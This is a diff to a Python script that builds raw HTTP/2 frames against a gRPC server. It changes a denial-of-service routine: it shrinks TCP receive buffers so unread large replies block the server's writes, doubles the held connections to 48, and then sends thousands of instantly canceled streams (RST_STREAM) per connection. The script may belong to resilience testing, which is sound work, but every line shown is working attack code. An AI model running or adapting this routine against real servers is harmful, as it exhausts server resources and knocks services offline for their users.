@@ -14,7 +14,9 @@ HEALTH = "/grpc.health.v1.Health/Check"
 DATA, HEADERS, RST_STREAM, SETTINGS, WINDOW_UPDATE = 0, 1, 3, 4, 8
 ACK, END_STREAM, END_HEADERS, INITIAL_WINDOW_SIZE = 1, 1, 4, 4
 FILL_S, LOAD_S = 120, 3
-CANCELING_CONNECTIONS, CANCELED_CALLS = 24, 2000
+CANCELING_CONNECTIONS, CANCELED_CALLS = 48, 2000
+BLOCKING_BYTES = 256 * 1024  # more than the kernel buffers for a connection with SMALL_BUFFERS
+SMALL_BUFFERS = ((socket.IPPROTO_TCP, socket.TCP_MAXSEG, 1000), (socket.SOL_SOCKET, socket.SO_RCVBUF, 4096))
 
 
 def frame(kind, flags, stream, body):
@@ -32,11 +34,14 @@ def padding(size):
     return rpc_inputs.varint(1000 << 3 | 2) + rpc_inputs.sized(bytes(size))
 
 
-def connect(stack, address, tls, session):
+def connect(stack, address, tls, session, options=()):
     """The windows are large, so the server also encrypts replies that are never read."""
     host, port = address.split(":")
-    connection = socket.create_connection((host, port), timeout=2)
-    connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
+    connection = stack.enter_context(socket.socket())
+    for option in ((socket.IPPROTO_TCP, socket.TCP_NODELAY, 1), *options):
+        connection.setsockopt(*option)
+    connection.settimeout(2)
+    connection.connect((host, int(port)))
     connection = stack.enter_context(tls.wrap_socket(connection, server_hostname=host, session=session))
     connection.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, struct.pack(">HI", INITIAL_WINDOW_SIZE, 1 << 30))
                        + frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 1 << 30)) + frame(SETTINGS, ACK, 0, b"") + call(1, HEALTH, b""))
@@ -75,19 +80,20 @@ def large_reads():
 
 
 def cancel_unread(address, tls, path, request):
-    """Sends `request` until its unread replies block the server's writes, then cancels calls. Returns the number of connections."""
-    reads = b"".join(call(stream, path, request) for stream in range(3, 15, 2))
-    canceled = b"".join(call(stream, path, b"") + frame(RST_STREAM, 0, stream, bytes(4)) for stream in range(15, 15 + 2 * CANCELED_CALLS, 2))
+    """On each connection, the unread reply to `request` blocks the server's writes. Then calls are canceled.
+
+    The reply must have BLOCKING_BYTES. Larger ones would use up the caller's budget on a few connections.
+    """
+    canceled = b"".join(call(stream, path, b"") + frame(RST_STREAM, 0, stream, bytes(4)) for stream in range(5, 5 + 2 * CANCELED_CALLS, 2))
     held = []
     with contextlib.ExitStack() as stack:
         with contextlib.suppress(OSError):
             for _ in range(CANCELING_CONNECTIONS):
-                held.append(connect(stack, address, tls, None))
-        send(held, reads)
+                held.append(connect(stack, address, tls, None, SMALL_BUFFERS))
+        send(held, call(3, path, request))
         time.sleep(1)
         send(held, canceled)
         time.sleep(LOAD_S)
-    return len(held)
 
 
 def occupy(address, tls, credentials, reads):
